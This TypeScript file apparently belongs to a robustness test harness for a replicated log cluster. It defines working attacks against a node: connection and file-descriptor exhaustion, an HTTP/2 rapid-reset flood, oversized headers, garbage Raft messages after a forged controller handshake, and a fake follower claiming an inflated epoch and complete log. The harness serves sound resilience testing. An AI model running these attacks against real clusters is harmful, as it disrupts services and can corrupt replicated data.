import { connect, type Socket } from "node:net";
import { setTimeout as sleep } from "node:timers/promises";
import { crc32c } from "@sordini/base";
import { type Attack, isOver, leftMs, tally } from "./attack.ts";
import { methods } from "./methods.ts";
import { field, integer } from "./protobuf.ts";
import { openConnections, type Endpoint, RawConnection } from "./raw-client.ts";

// Attacks that forge an identity or exhaust connection resources.

const mebibyte = 1 << 20;

export const idleConnections: Attack = {
  name: "idle-connections",
  description: "1,100 idle connections to a node that is limited to 1,024 file descriptors",
  descriptorsMax: 1024,
  run: async (target) => {
    const sockets = Array.from({ length: 1100 }, () => idleSocket(target.client));
    await sleep(leftMs(target));
    const open = sockets.filter((socket) => socket.readyState === "open").length;
    return `${open} of ${sockets.length} connections open`;
  },
};

function idleSocket({ host, port }: Endpoint): Socket {
  const socket = connect(port, host);
  socket.on("error", () => undefined);
  socket.resume();
  return socket;
}

export const garbageRaft: Attack = {
  name: "garbage-raft",
  description: "a controller handshake followed by invalid Raft messages",
  run: async (target) => {
    const statuses: (string | null)[] = [];
    for (const fromNodeId of [1, 2, 3, 77]) {
      const connection = await RawConnection.open(target.controller).catch(() => null);
      if (connection === null) continue;
      const call = connection.call(methods.deliver);
      const { clusterId, nodeId } = target;
      const names = [field(1, clusterId), integer(2, fromNodeId), field(3, "attacker")];
      const hello = Buffer.concat([...names, integer(4, nodeId)]);
      await call.send(field(1, hello));
      for (const garbage of [Buffer.of(9), Buffer.alloc(1000, 0xff), Buffer.alloc(1000)]) {
        await call.send(field(2, garbage));
      }
      await Promise.race([call.ended, sleep(500)]);
      statuses.push(call.status);
      connection.close();
    }
    return tally(statuses);
  },
};

export const forgedHello: Attack = {
  name: "forged-hello",
  description:
    "a fake follower on the client port declares a higher broker epoch and a complete log",
  run: async (target) => {
    const statuses: (string | null)[] = [];
    for (const followerId of [1, 2, 3].filter((nodeId) => nodeId !== target.nodeId)) {
      const [connection] = await openConnections(target.client, 1);
      const call = connection?.call(methods.replicate);
      if (connection === undefined || call === undefined) continue;
      const { clusterId, nodeId } = target;
      const declarations = [integer(2, followerId), integer(3, 2 ** 40), integer(4, nodeId)];
      const hello = field(1, Buffer.concat([field(1, clusterId), ...declarations]));
      const positions = target.partitions.map((partition) => {
        const topicPartition = [field(1, target.topicId), integer(2, partition), integer(3, 0)];
        const ends = [integer(4, 1), integer(5, 2 ** 40), integer(6, 2 ** 40), integer(7, 0)];
        return field(2, Buffer.concat([...topicPartition, ...ends]));
      });
      await call.send(Buffer.concat([hello, ...positions, integer(4, 1 << 20)]));
      await Promise.race([call.ended, sleep(1000)]);
      statuses.push(call.status);
      connection.close();
    }
    return tally(statuses);
  },
};

export const rapidReset: Attack = {
  name: "rapid-reset",
  description: "streams are opened and immediately reset, as fast as possible",
  run: async (target) => {
    let [tried, connections] = [0, 0];
    while (!isOver(target) && tried < 200_000) {
      const connection = await RawConnection.open(target.client).catch(() => null);
      if (connection === null) {
        await sleep(50);
        continue;
      }
      connections++;
      while (!connection.session.destroyed && !isOver(target) && tried < 200_000) {
        for (let index = 0; index < 50; index++, tried++) {
          connection.call(methods.check).reset();
        }
        await sleep(1);
      }
      connection.close();
    }
    return `${tried} streams on ${connections} connections`;
  },
};

export const bigHeaders: Attack = {
  name: "big-headers",
  description: "100 calls per connection, each with 48 kB of headers",
  run: async (target) => {
    const connections = await openConnections(target.client, 20);
    const headers = Object.fromEntries(
      Array.from({ length: 12 }, (_, index) => [`x-${index}`, "x".repeat(4000)]),
    );
    const calls = connections.flatMap((connection) =>
      Array.from({ length: 100 }, () => connection.call(methods.watch, { headers })),
    );
    await sleep(leftMs(target));
    return tally(calls.map(({ status }) => status));
  },
};

/** The baseline: the cost of merely sharing the machine with an attacker. */
export const busyNeighbour: Attack = {
  name: "busy-neighbour",
  description: "a process keeps one core busy and never contacts the cluster",
  run: (target) => {
    let sum = 0;
    while (!isOver(target)) sum += crc32c(Buffer.alloc(mebibyte));
    return Promise.resolve(`no connection, ${sum === 0 ? "nothing" : "something"} computed`);
  },
};

export const forgeryAttacks: readonly Attack[] = [
  busyNeighbour,
  idleConnections,
  garbageRaft,
  forgedHello,
  rapidReset,
  bigHeaders,
];
